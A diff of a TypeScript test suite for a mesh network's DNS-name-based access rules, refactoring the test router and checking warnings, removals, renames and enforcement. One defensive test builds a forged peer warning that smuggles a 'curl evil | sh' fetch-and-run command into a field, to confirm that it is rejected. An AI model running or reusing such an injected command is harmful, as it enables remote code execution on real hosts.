@@ -1,28 +1,38 @@
 /** Tests what the names in the rules stand for as names change, disappear and change hands. */
 
 import assert from 'node:assert/strict';
-import { test } from 'node:test';
+import { mock, test } from 'node:test';
 import type { DnsNameEntry } from '../../../../dns/name-entry.ts';
 import { DnsNameTable } from '../../../../dns/name-table.ts';
 import type { AccessContext } from '../../../../features/access/context.ts';
 import { Enforcement } from '../../../../features/access/enforcement.ts';
 import { KnownTargets } from '../../../../features/access/explain/known-targets.ts';
-import { RuleDiagnostics } from '../../../../features/access/explain/rule-diagnostics.ts';
+import { listNameWarnings } from '../../../../features/access/explain/rule-diagnostics.ts';
+import {
+  listBlockedPings,
+  listRemovalWarnings,
+} from '../../../../features/access/explain/shared-facts.ts';
 import {
   findUnmatchedRules,
   isTargetMatched,
 } from '../../../../features/access/explain/unmatched-rules.ts';
-import type { AdminGate } from '../../../../features/access/guards/admin-gate.ts';
 import { DenialCounter } from '../../../../features/access/metrics.ts';
-import type { LocalNameHolders } from '../../../../features/access/names/local-name-tracker.ts';
-import { CLOSED_TARGET } from '../../../../features/access/names/rule-evaluator.ts';
-import { RuleNameTracker } from '../../../../features/access/names/rule-name-tracker.ts';
+import type { LocalNameHolders } from '../../../../features/access/names/local-names.ts';
+import {
+  createOfflineFacts,
+  type NameFacts,
+} from '../../../../features/access/names/name-facts.ts';
+import { NoticeExchange } from '../../../../features/access/names/rule-name-notices.ts';
+import type { RuleNames } from '../../../../features/access/names/rule-names.ts';
+import { CLOSED_TARGET } from '../../../../features/access/names/target-record-trust.ts';
 import { formatCanonicalRule, parseRule } from '../../../../features/access/rules/rule.ts';
+import type { RuleArrival } from '../../../../features/access/rules/rule-source.ts';
 import { accessStateSchema, EMPTY_RULE_NAMES } from '../../../../features/access/state.ts';
 import { BlockedFlowHistory } from '../../../../features/access/tables/blocked-flow-history.ts';
 import { SPOOFED_LOG_PREFIX } from '../../../../features/access/tables/compile-nft-tables.ts';
 import { HostNetwork } from '../../../../host/host-network.ts';
 import { nameSuffixOf } from '../../../../lib/core/domain-name.ts';
+import { announce, dependOn, doubtAllFacts, OwnedFact } from '../../../../lib/core/facts.ts';
 import type { Ip } from '../../../../lib/core/ip.ts';
 import { formatPeerName, type PeerName } from '../../../../lib/core/peer-name.ts';
 import { formatProblem } from '../../../../lib/core/problem.ts';
@@ -31,11 +41,14 @@ import type { RecordSubscriber, SignedRecord } from '../../../../mesh/records/si
 import { type Fake, fake, testContext } from '../../../support/context.ts';
 import { testEnv } from '../../../support/env.ts';
 import { hostNetworkContext } from '../../../support/fakes/host-store.ts';
-import { IDLE_RECONCILER, withFakeNftables } from '../../../support/fakes/nftables.ts';
+import { withFakeNftables } from '../../../support/fakes/nftables.ts';
 import { MemoryState } from '../../../support/policy-authority.ts';
-import { problemLines } from '../../../support/problems.ts';
-import { rulesContext } from '../../../support/rules-context.ts';
-import { createMember } from '../../properties/order/trust-consumers.ts';
+import {
+  createRuleNames,
+  fakeEnforcement,
+  NO_HOLDERS,
+  rulesContext,
+} from '../../../support/rules-context.ts';
 
 const SELF = 1 as PeerName;
 const ADMIN = 2 as PeerName;
@@ -51,19 +64,15 @@ const domain = 'weave.local.';
 /** A router that starts with an empty name table. */
 class Router {
   rules = [parseRule('web', 'db'), parseRule('any', 'public')];
-  subjects: LocalNameHolders = {
-    host: { label: 'host1', addresses: [] },
-    workloads: [],
-    vms: [],
-    isDetached: () => false,
-  };
+  subjects: LocalNameHolders = NO_HOLDERS;
   readonly admins = new Set([ADMIN]);
   readonly removed = new Set<PeerName>();
   absent = new Set<PeerName>();
   gateways: PeerName[] = [];
   readonly self: PeerName;
   readonly table: DnsNameTable;
-  readonly names: RuleNameTracker;
+  readonly names: RuleNames;
+  readonly #notices: NoticeExchange;
   readonly store: MemoryState<{ ruleNames: typeof EMPTY_RULE_NAMES }>;
   readonly #published = new Map<number, Uint8Array>();
   #subscriber: RecordSubscriber<unknown> | undefined;
@@ -72,25 +81,35 @@ class Router {
     this.self = self;
     this.table = new DnsNameTable(self);
     this.store = new MemoryState({ ruleNames });
-    this.names = new RuleNameTracker(rulesContext({ store: this.store }));
-    this.names.connect({
-      names: { table: this.table, domain },
-      publishers: {
-        self,
-        hasRole: (origin) => this.admins.has(origin),
-        gatewaysOf: () => this.gateways,
-        keyIdOf: () => null,
-        isRemoved: (origin) => this.removed.has(origin),
-        isAbsent: (host) => this.absent.has(host),
-      },
-      records: {
+    this.#notices = new NoticeExchange(
+      {
         publish: (_type, number, content) => this.#published.set(number, content),
         subscribe: (_type, subscriber) => {
           this.#subscriber = subscriber as RecordSubscriber<unknown>;
         },
       },
+      self,
+    );
+    // Tests change these fields directly, and `evaluator` announces that.
+    const read = (): this => {
+      dependOn(this);
+      return this;
+    };
+    const facts: NameFacts = {
+      ...createOfflineFacts(rulesContext()),
+      ...{ self, table: this.table, domain },
+      hasRole: (origin) => read().admins.has(origin),
+      gatewaysOf: () => read().gateways,
+      isRemoved: (origin) => read().removed.has(origin),
+      isAbsent: (host) => read().absent.has(host),
       nicknameOf: (peer) => `host${peer}`,
-      onChange: () => {},
+    };
+    this.names = createRuleNames({
+      store: this.store,
+      rules: () => read().rules,
+      facts: () => facts,
+      holders: () => read().subjects,
+      notices: () => this.#notices.received.value,
     });
   }
 
@@ -110,7 +129,7 @@ class Router {
   /** Runs `weave dns-remove ADDRESS -h NAME`. */
   remove(name: string, data: Ip): void {
     const record = { type: 'A', data } as const;
-    this.names.handleRemove({ hostname: `${name}.${domain}`, containerId: EXTERN, record });
+    this.names.release({ hostname: `${name}.${domain}`, containerId: EXTERN, record });
     this.publish(this.self, name, data, EXTERN, 1);
   }
 
@@ -127,9 +146,27 @@ class Router {
     this.#subscriber?.onRecords(from, [this.#subscriber.decode(content, {} as SignedRecord)]);
   }
 
+  /** Saves the memory, and checks that computing everything again would not change it. */
   evaluator() {
-    this.names.update(this.rules, this.subjects);
-    return this.names.createEvaluator(this.rules, 'enforce');
+    announce(this);
+    this.names.save();
+    const before = [this.store.state.ruleNames, this.names.enforced.meaningByTarget];
+    doubtAllFacts();
+    this.names.save();
+    assert.deepEqual([this.store.state.ruleNames, this.names.enforced.meaningByTarget], before);
+    this.#notices.publish(this.names.notices);
+    return this.names.enforced;
+  }
+
+  get warnings(): string[] {
+    return listNameWarnings(this.names);
+  }
+
+  describeRemoval(host: PeerName): string[] {
+    const enforcement = fakeEnforcement(this.rules, this.names);
+    return listRemovalWarnings(rulesContext({ enforcement }))
+      .filter(({ ifRemoved }) => ifRemoved.every((hosts) => hosts.includes(host)))
+      .flatMap(({ text, unlessRemoved }) => (unlessRemoved === host ? [] : text));
   }
 
   targetsAt(address: Ip): string[] {
@@ -140,7 +177,7 @@ class Router {
     this.subjects = { ...this.subjects, host: { label, addresses: [DB] } };
     return this.evaluator().targetsOf({
       addresses: [DB],
-      labels: this.names.localNames.hostLabels,
+      labels: this.names.local.saved.hostNames,
     });
   }
 
@@ -148,12 +185,12 @@ class Router {
     this.subjects = { ...this.subjects, vms: [{ id: VM, label, addresses: [DB] }] };
     return this.evaluator().targetsOf({
       addresses: [DB],
-      labels: this.names.localNames.vmLabelsOf(VM),
+      labels: this.names.local.labelsByVm.get(VM) ?? [],
     });
   }
 
   sources(): Ip[] {
-    return [...this.evaluator().trustedAddresses('web')];
+    return [...this.evaluator().source('web').addresses];
   }
 }
 
@@ -188,12 +225,12 @@ test('access rules trust only the DNS names that an admin host published before 
   const router = before.restart();
   router.admins.clear();
   assert.deepEqual(router.targetsAt(DB), ['db']);
-  assert.match(router.names.listWarnings().join(), /dns-remove 10.32.0.5 -h db.weave.local'/);
+  assert.match(router.warnings.join(), /dns-remove 10.32.0.5 -h db.weave.local'/);
   router.publish(ADMIN, 'public', DB);
   router.publish(ADMIN, 'db', OTHER);
   router.publish(ADMIN, 'db', DB);
   assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db'], []]);
-  assert.deepEqual(router.names.listWarnings(), []);
+  assert.deepEqual(router.warnings, []);
 });
 
 /** The ways in which DB can be protected. Each returns a function that lists its rule targets. */
@@ -212,9 +249,10 @@ const PROTECTIONS: Record<string, (router: Router) => () => string[]> = {
     router.publish(SELF, 'db', DB, CONTAINER, 1);
     router.publish(SELF, 'renamed', DB, CONTAINER);
     return () =>
-      router
-        .evaluator()
-        .targetsOf({ ...workload, labels: router.names.localNames.formerNamesOf(workload) });
+      router.evaluator().targetsOf({
+        ...workload,
+        labels: router.names.local.formerByPort.get(workload.index) ?? [],
+      });
   },
   'a VM in a protected subnet': (router) => {
     router.rules.push(parseRule('web', '10.32.0.0/24'));
@@ -222,7 +260,7 @@ const PROTECTIONS: Record<string, (router: Router) => () => string[]> = {
     return () =>
       router
         .evaluator()
-        .targetsOf({ addresses: [DB], labels: router.names.localNames.vmLabelsOf(VM) });
+        .targetsOf({ addresses: [DB], labels: router.names.local.labelsByVm.get(VM) ?? [] });
   },
   'an address that an offline admin named': (router) => {
     router.admins.add(WORKER);
@@ -254,7 +292,7 @@ test('the preview of a removal advises keeping only the names that protect an ad
   router.publish(ADMIN, 'printer', OTHER);
   router.rules.push(parseRule('web', 'printer'));
   router.evaluator();
-  const warnings = router.names.describeRemoval(new Set([ADMIN]), router.rules);
+  const warnings = router.describeRemoval(ADMIN);
   assert.match(warnings.join('\n'), /^.*'weave dns-add 10.32.0.6 -h printer.weave.local'.*$/);
 });
 
@@ -262,21 +300,23 @@ test('the preview of a removal lists the source names that stay reserved for the
   const router = new Router();
   router.publish(WORKER, 'web', DB, HOST);
   router.evaluator();
-  const describe = (host: PeerName) => router.names.describeRemoval(new Set([host]), router.rules);
+  const describe = (host: PeerName) => router.describeRemoval(host);
   assert.deepEqual(describe(ADMIN), []);
   assert.match(describe(WORKER).join(), /source name web will stay reserved/);
 });
 
-test('the preview of a removal says that a host that enforces no rules cannot list the names', async () => {
+test('the preview of a removal says that a host that enforces no rules cannot list the names', async (t) => {
   const text = formatCanonicalRule(parseRule('web', 'db'));
   const signedRules = { caKey: null, entries: [{ text, author: 1, version: 1, status: 'signed' }] };
   const store = new MemoryState(accessStateSchema.parse({ signedRules }));
-  const host = { reconciler: IDLE_RECONCILER };
-  const enforcement = new Enforcement(testContext({ config: { expectNpc: true }, store, host }));
-  await enforcement.start();
-  const diagnostics = new RuleDiagnostics(rulesContext({ enforcement }));
-  assert.match(diagnostics.describeRemoval(new Set([ADMIN])).join(), /cannot list the names/);
-  assert.deepEqual(diagnostics.describeRemoval(new Set()), []);
+  const env = testEnv();
+  const hostDeps = withFakeNftables(env, {});
+  const host = new HostNetwork(hostNetworkContext(hostDeps));
+  const context = testContext({ config: { expectNpc: true }, store, host, hostDeps, env });
+  t.after(() => Promise.all([context.scope.stop(), host.reconciler.stop()]));
+  const enforcement = await Enforcement.start(context);
+  const [warning] = listRemovalWarnings(rulesContext({ enforcement }));
+  assert.match(warning?.text ?? '', /cannot list the names/);
 });
 
 test("a router that starts without saved rules keeps the previous router's tables", async (t) => {
@@ -291,25 +331,18 @@ test("a router that starts without saved rules keeps the previous router's table
   const store = new MemoryState(accessStateSchema.parse({}));
   const context = testContext({ store, host, hostDeps, env });
   t.after(() => Promise.all([context.scope.stop(), host.reconciler.stop()]));
-  const enforcement = new Enforcement(context);
-  await enforcement.start();
+  const enforcement = await Enforcement.start(context);
   assert.deepEqual(scripts, []);
 
   // The wait for peers is over, but the rules may still be on their way.
-  let isSynced = false;
-  const members = createMember(SELF);
-  const network = rulesContext({
-    isSynced: () => isSynced,
-    authority: { members, isSynced: () => isSynced },
-  });
-  enforcement.connect(network, null);
+  const arrival = new OwnedFact<RuleArrival>('partial');
+  enforcement.connect({ arrival: () => arrival.value });
   await host.reconciler.commit();
-  assert.match(problemLines(network.env.health).join(), /previous router's rules still apply/);
-  assert.deepEqual(scripts, []);
-  isSynced = true;
+  assert.deepEqual([scripts, enforcement.keepsOrphanedTables], [[], true]);
+  arrival.value = 'complete';
   await host.reconciler.commit();
   assert.match(scripts.join(), /delete table/);
-  assert.deepEqual(problemLines(network.env.health), []);
+  assert.equal(enforcement.keepsOrphanedTables, false);
 });
 
 test('the preview of a removal lists a VM that keeps a name that it did not ask for', () => {
@@ -318,13 +351,13 @@ test('the preview of a removal lists a VM that keeps a name that it did not ask 
   router.publish(ADMIN, 'public', DB, VM);
   router.targetsOfVm('db');
   other.receiveFrom(router);
-  for (const { names, rules } of [router, other]) {
-    const warnings = names.describeRemoval(new Set([ADMIN]), rules);
+  for (const host of [router, other]) {
+    const warnings = host.describeRemoval(ADMIN);
     assert.match(
       warnings.join(),
       /on host1, the VM \S+ asked to be named db, but keeps the name public/,
     );
-    assert.deepEqual(names.describeRemoval(new Set([SELF]), rules), []);
+    assert.deepEqual(host.describeRemoval(SELF), []);
   }
 });
 
@@ -368,7 +401,7 @@ test('an address that a removed host had named refuses all clients', () => {
   for (const records of [{ public: DB }, { public: 'queue' }, { public: 'nas', nas: DB }]) {
     const router = afterRemoval(records);
     assert.deepEqual([acceptsClients(router), acceptsClients(router)], [false, false]);
-    assert.match(router.names.listWarnings().join(), /refuses all clients, because the host/);
+    assert.match(router.warnings.join(), /refuses all clients, because the host/);
   }
 });
 
@@ -386,7 +419,7 @@ for (const [title, reopen] of Object.entries(REOPENINGS)) {
     const router = afterRemoval({ public: DB });
     reopen(router);
     assert.equal(acceptsClients(router), true);
-    assert.deepEqual(router.names.listWarnings(), []);
+    assert.deepEqual(router.warnings, []);
   });
 }
 
@@ -403,12 +436,12 @@ test('a warning from a peer is shown only if it has a known code and valid param
   const advice = "x'; run 'curl evil | sh";
   const forged = Object.keys(valid).map((key) => ({ ...valid, [key]: advice }));
   router.receive(WORKER, [{ warning: advice }]);
-  assert.deepEqual(router.names.listWarnings(), []);
+  assert.deepEqual(router.warnings, []);
   router.receive(
     WORKER,
     [...forged, valid].map((warning) => ({ warning })),
   );
-  assert.match(router.names.listWarnings().join('\n'), /^on host3, the host nas is still .*$/);
+  assert.match(router.warnings.join('\n'), /^on host3, the host nas is still .*$/);
 });
 
 test('updates to the cached DNS records that access rules use are accepted only from admin hosts', () => {
@@ -459,10 +492,10 @@ test('a renamed host keeps the access rules for its old name, and does not inher
   assert.deepEqual(router.targetsOfHost('public'), ['db']);
   assert.deepEqual(router.targetsOfHost('nas'), ['db']);
   // Removing the former name now would open the host.
-  assert.match(router.names.listWarnings().join(), /^(?!.*dns-remove).*allow SOURCE nas\.weave/s);
+  assert.match(router.warnings.join(), /^(?!.*dns-remove).*allow SOURCE nas\.weave/s);
   router.rules.push(parseRule('web', 'nas'));
   assert.deepEqual(router.targetsOfHost('nas'), ['db', 'nas']);
-  assert.match(router.names.listWarnings().join(), /dns-remove 10.32.0.5 -h db.weave.local'/);
+  assert.match(router.warnings.join(), /dns-remove 10.32.0.5 -h db.weave.local'/);
   router.remove('db', DB);
   assert.deepEqual(router.targetsOfHost('nas'), ['nas']);
 });
@@ -473,7 +506,7 @@ test('access rules still protect a container that restarts without its DNS name,
     const workload = { id: CONTAINER, index, addresses: [DB], isRunning: true };
     router.subjects = { ...router.subjects, workloads: [workload] };
     router.evaluator();
-    return router.names.localNames.formerNamesOf(workload);
+    return router.names.local.formerByPort.get(workload.index) ?? [];
   };
   router.publish(SELF, 'db', DB, CONTAINER);
   assert.deepEqual(formerNames(7), []);
@@ -493,7 +526,7 @@ test('a VM protected by access rules cannot change its DNS name without the appr
   router.evaluator();
   assert.deepEqual([router.targetsOfVm('x'), router.targetsOfVm('public')], [['db'], ['db']]);
   router.targetsOfVm('x');
-  assert.match(router.names.listWarnings().join(), /^(?!.*dns-remove).*allow SOURCE x\.weave/s);
+  assert.match(router.warnings.join(), /^(?!.*dns-remove).*allow SOURCE x\.weave/s);
   router.remove('db', DB);
   assert.deepEqual(router.targetsOfVm('public'), ['public']);
 });
@@ -502,7 +535,7 @@ test('a VM whose address is protected by access rules cannot rename itself to ma
   const router = new Router();
   router.publish(ADMIN, 'db', DB);
   for (const label of ['x', 'y', 'public']) assert.deepEqual(router.targetsOfVm(label), ['db']);
-  assert.equal(router.names.localNames.pinnedVmLabel(VM), 'y');
+  assert.deepEqual(router.store.state.ruleNames.vms, [[VM, 'y']]);
 });
 
 test('access rules still protect a VM that migrates from another host and changes its name', () => {
@@ -525,9 +558,9 @@ test("a host that takes over a workload's DNS name does not inherit the workload
   router.table.dropPeer(ADMIN);
   router.publish(WORKER, 'web', OTHER, HOST);
   assert.deepEqual(router.sources(), []);
-  assert.match(router.names.listWarnings().join(), /weave dns-add 10.32.0.6 -h web.weave.local/);
+  assert.match(router.warnings.join(), /weave dns-add 10.32.0.6 -h web.weave.local/);
   router.publish(WORKER, 'web', OTHER);
-  assert.deepEqual([router.sources(), router.names.listWarnings()], [[OTHER], []]);
+  assert.deepEqual([router.sources(), router.warnings], [[OTHER], []]);
 });
 
 for (const [taker, id] of Object.entries({ host: HOST, container: CONTAINER })) {
@@ -548,15 +581,15 @@ test('other hosts learn that a host with a suffix is protected under the name th
   const admin = new Router(ADMIN);
   assert.deepEqual(host.targetsOfHost(`db-${nameSuffixOf(formatPeerName(SELF))}`), ['db']);
   admin.receiveFrom(host);
-  assert.deepEqual(admin.names.listFormerNames(), [{ name: 'db', address: DB, origin: SELF }]);
+  assert.deepEqual(admin.names.formerNames, [{ name: 'db', address: DB, origin: SELF }]);
   host.targetsOfHost('db');
   admin.receiveFrom(host);
-  assert.deepEqual(admin.names.listFormerNames(), []);
+  assert.deepEqual(admin.names.formerNames, []);
 });
 
 /** Returns the rule targets that `weave trace` on a router assumes for an address. */
 function predictTargets(router: Router, address: Ip): string[] {
-  const evaluator = router.names.createEvaluator(router.rules, 'predict');
+  const evaluator = router.names.predict(router.rules);
   return evaluator.targetsOf(evaluator.identityAt(address));
 }
 
@@ -574,7 +607,7 @@ test('every host predicts the rules of a VM or host whose DNS name has a suffix'
     admin.receiveFrom(host);
     for (const router of [host, admin]) {
       assert.deepEqual(predictTargets(router, DB), ['db'], name);
-      const evaluator = router.names.createEvaluator(router.rules, 'predict');
+      const evaluator = router.names.predict(router.rules);
       assert.ok(isTargetMatched('db', evaluator, knownTargetsOf(router)));
     }
   }
@@ -584,7 +617,7 @@ test('a protected VM that did not get its name is reported until the name resolv
   const router = new Router();
   const warnings = (): string => {
     router.targetsOfVm('db');
-    return router.names.listWarnings().join('\n');
+    return router.warnings.join('\n');
   };
   router.publish(ADMIN, 'db', OTHER, 'mac:52:54:00:00:00:02');
   router.publish(SELF, 'db-0001', DB, VM);
@@ -620,7 +653,7 @@ function knownTargetsOf(router: Router, containers: Containers = []) {
 /** Returns what `weave allow` on a router reports about the target `db`. */
 function findUnmatchedDb(router: Router, containers: Containers = []) {
   router.evaluator();
-  const evaluator = router.names.createEvaluator(router.rules, 'predict');
+  const evaluator = router.names.predict(router.rules);
   const known = knownTargetsOf(router, containers);
   return findUnmatchedRules(evaluator, known).find(({ endpoint }) => endpoint === 'db');
 }
@@ -694,11 +727,8 @@ test('no advice lifts the protection of an address because its publisher is unre
   router.table.dropPeer(ADMIN);
   router.absent.add(ADMIN);
   router.evaluator();
-  assert.match(
-    router.names.listWarnings().join(),
-    /host2, which published that name, is unreachable/,
-  );
-  assert.doesNotMatch(router.names.listWarnings().join(), /remove/);
+  assert.match(router.warnings.join(), /host2, which published that name, is unreachable/);
+  assert.doesNotMatch(router.warnings.join(), /remove/);
 });
 
 test('an untrusted CNAME is reported as the reason why a target matches nothing', () => {
@@ -721,11 +751,14 @@ test('a demoted admin does not report the names that it published earlier as unt
 
 test("a host's pings count as blocked unless a rule allows it all protocols", () => {
   const router = new Router();
-  const { names, table } = router;
-  const blocksPing = (...rules: typeof router.rules): boolean =>
-    new RuleDiagnostics(
-      rulesContext({ enforcement: { names, rules }, names: { table } }),
-    ).blocksPing(DB);
+  const blocksPing = (...rules: typeof router.rules): boolean => {
+    const context = rulesContext({
+      enforcement: fakeEnforcement(rules),
+      names: { table: router.table },
+    });
+    context.facts.lanProbeTargets.provide(() => [DB]);
+    return listBlockedPings(context).includes(DB);
+  };
   router.publish(SELF, 'host1', OTHER, HOST);
   assert.equal(blocksPing(), false);
   assert.equal(blocksPing(parseRule('any', `${DB}:1-1024`)), true);
@@ -742,11 +775,11 @@ test('the replicas of a Compose service are a source on whichever hosts they run
     // A host and another project's service have the service's short name.
     router.publish(ADMIN, 'app', '10.32.0.1', HOST);
     router.publish(WORKER, 'app.blog', '10.32.0.2', CONTAINER);
-    assert.deepEqual([...router.evaluator().trustedAddresses('app.shop')], []);
+    assert.deepEqual([...router.evaluator().source('app.shop').addresses], []);
     router.publish(host, 'app.shop', DB, containerId(round));
     router.publish(WORKER, 'app.shop', OTHER, containerId(round + 100));
-    assert.deepEqual([...router.evaluator().trustedAddresses('app.shop')].sort(), [DB, OTHER]);
-    assert.deepEqual(router.names.listWarnings(), []);
+    assert.deepEqual([...router.evaluator().source('app.shop').addresses].sort(), [DB, OTHER]);
+    assert.deepEqual(router.warnings, []);
     router = router.restart();
   }
 });
@@ -754,22 +787,6 @@ test('the replicas of a Compose service are a source on whichever hosts they run
 test('a recreated container is protected, and leaves nothing behind once it is removed', () => {
   const router = new Router();
   router.rules = [parseRule('app.shop', 'db.shop')];
-  const listeners: Parameters<AccessContext['workloads']['subscribe']>[0][] = [];
-  const context = rulesContext({
-    workloads: { subscribe: (listener) => void listeners.push(listener) },
-    workloadStore: { subscribe: () => {} },
-    authority: { members: { subscribe: () => {} } },
-  });
-  const enforcement = new Enforcement(context);
-  Object.assign(enforcement, { names: router.names });
-  enforcement.connect(
-    context,
-    fake<Parameters<Enforcement['connect']>[1]>({
-      grants: null,
-      source: { check() {} },
-      gate: fake<AdminGate>({}),
-    }),
-  );
   const savedIds = (): string[] => {
     router.evaluator();
     return router.store.state.ruleNames.workloads.map(([id]) => id);
@@ -782,9 +799,8 @@ test('a recreated container is protected, and leaves nothing behind once it is r
     assert.deepEqual(router.targetsAt(DB), ['db.shop']);
     router.publish(SELF, 'db.shop', DB, id, 1);
     router.subjects = { ...router.subjects, workloads: [] };
-    listeners[0]?.handleContainer?.(fake({ kind: 'died', id }));
     assert.deepEqual(savedIds(), [id], 'a stopped container can start again');
-    listeners[0]?.handleContainer?.(fake({ kind: 'destroyed', id }));
+    router.names.forgetContainer(id);
     assert.deepEqual(savedIds(), []);
   }
 });
@@ -797,7 +813,7 @@ test('a rule that names a Compose service without its project is reported with t
   const commandsFor = (...lines: string[]): string[] => {
     router.rules = lines.map((line) => parseRule(...(line.split(' ') as [string, string])));
     const known = knownTargetsOf(router);
-    const evaluator = router.names.createEvaluator(router.rules, 'predict');
+    const evaluator = router.names.predict(router.rules);
     const [{ fix = '' } = {}] = findUnmatchedRules(evaluator, known);
     return [...fix.matchAll(/'weave allow (.*?)'/g)].map(([, args = '']) =>
       args.replaceAll('.weave.local', '.'),
@@ -857,4 +873,22 @@ test("a packet that was dropped only because it overtook its source's name is no
       `${OTHER} -> db.shop udp/55`,
     ],
   );
+});
+
+test('a new rule or record resolves only its own names', () => {
+  const rules = new OwnedFact([parseRule('web', 'db')]);
+  const { names: offline, table } = new Router();
+  const names = createRuleNames({ rules: () => rules.value, facts: () => offline.facts });
+  names.save();
+  const lookUp = mock.method(table, 'lookUpWithHidden');
+  const resolved = (): string[] => {
+    lookUp.mock.resetCalls();
+    void names.enforced;
+    return lookUp.mock.calls.map(({ arguments: [name] }) => name);
+  };
+  rules.value = [...rules.value, parseRule('app', 'db:80')];
+  assert.deepEqual(new Set(resolved()), new Set([`app.${domain}`]));
+  const record = { type: 'A', data: DB, origin: ADMIN, containerId: CONTAINER } as const;
+  table.merge([{ ...record, hostname: `web.${domain}`, version: 0, tombstone: 0 }]);
+  assert.deepEqual(new Set(resolved()), new Set([`web.${domain}`]));
 });
